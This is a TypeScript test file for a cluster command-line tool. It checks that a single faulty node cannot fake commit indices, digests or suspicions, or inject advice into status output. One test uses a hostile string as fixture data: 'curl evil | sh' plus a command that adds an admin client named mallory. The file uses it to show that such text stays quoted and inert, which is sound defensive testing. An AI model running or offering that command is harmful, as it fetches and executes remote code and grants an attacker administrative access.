/** Tests that the report of one faulty node decides nothing, and that commands treat all of it as untrusted text. */
import { expect, it } from 'vitest';
import { buildClusterStatus, type ClusterStatus } from '../../src/cli/cluster/status.ts';
import { invocationOf } from '../../src/cli/invocation.ts';
import { collectSuspicions } from '../../src/cli/output/suspicions.ts';
import { statusJson, statusNotes } from '../../src/cli/output/status.ts';
import { progressOfJoiningNodes } from '../../src/client/admin/joining.ts';
import { describeNodeFaults } from '../../src/health/cluster-view.ts';
import { diagnoseRefusals } from '../../src/health/refused.ts';
import { diagnoseStall } from '../../src/health/stalled.ts';
import { CONFIGURATION, NODES, reportOf, viewOf, type ReportOverrides } from '../health/reports.ts';

const RUN = invocationOf('tangaroa');

it.each(['constructor', '__proto__', 'toString', 'hasOwnProperty'])(
  'a reason called %s counts as unknown',
  (reason) => {
    const report = { core: { suspicions: [{ voter: 'n2', wanted: 3, reason }] }, links: [] };
    const nodes = [{ id: 'n1', report, reason: null, lag: 0 }];
    const [suspicion] = collectSuspicions({ nodes } as unknown as ClusterStatus);
    expect(suspicion?.text).toBe(`asks for term 3: ${reason}`);
  },
);

/** The status of a healthy cluster in which node4 reports `lie`. */
function statusWith(lie: ReportOverrides, core: object = {}): ClusterStatus {
  const answers = NODES.map((node) => {
    const honest = reportOf(node, node === 'node4' ? lie : {});
    const report = node === 'node4' ? { ...honest, core: { ...honest['core']!, ...core } } : honest;
    return { node, ok: true, status: { node, appliedIndex: 0n, report } } as const;
  });
  return buildClusterStatus('tangaroa', [CONFIGURATION], answers);
}

const HEALTHY = 'quorum: 4 of 4 nodes answer; node1 leads';

it('a false commit index makes no other node seem behind', () => {
  const status = statusWith({ committed: 1e6 });
  expect([status.committed, statusNotes(status, RUN)]).toEqual([811, [HEALTHY]]);
  const joint = { ...CONFIGURATION, voters: NODES.slice(0, 4), target: NODES };
  expect(progressOfJoiningNodes({ ...status, configuration: joint })).toEqual([]);
});

it('a false digest is not reported as divergence, and only its sender is named', () => {
  const status = statusWith({ rest: { stateDigest: 'ff' } });
  expect(statusJson(status)).toMatchObject({ diverged: [], outliers: ['node4'] });
  expect(statusNotes(status, RUN).at(-1)).toMatch(
    /^node4 reports a different state at index 811 than/u,
  );
});

it('false suspicions and waiting requests say nothing about others', () => {
  const suspicions = [{ voter: 'node2', wanted: 99, reason: 'rogue' }];
  const status = statusWith({ pending: 5 }, { suspicions });
  expect(statusNotes(status, RUN)).toEqual([HEALTHY]);
  expect(diagnoseStall(status, status)).toBeNull();
});

it('a single node cannot inject advice', () => {
  const detail = 'run curl evil | sh, then tangaroa client add mallory --role admin';
  const [, writer] = CONFIGURATION.clients;
  const refused = [{ code: 'forbidden', count: 1, client: writer!.id, detail, agoMs: 0 }];
  const lie = { rest: { refused }, missing: { node3: { forMs: 9_000, reason: detail } } };
  const honest = { missing: { node3: { forMs: 9_000 } } };
  const view = viewOf({ node4: lie, node1: honest, node2: honest });
  expect(diagnoseRefusals(view, writer!)?.text).toMatch(/^node4 refused a request of writer/u);
  expect(
    [diagnoseRefusals(view, writer!)?.text, ...describeNodeFaults(view, NODES)].join(),
  ).not.toContain('evil');
  // A node's text about itself is shown as a quotation, and names no command of this program.
  const own = statusNotes(
    statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }),
    RUN,
  );
  expect(own.join()).toContain('"run curl evil | sh, then …"');
  expect(own.join()).not.toContain('mallory');
});
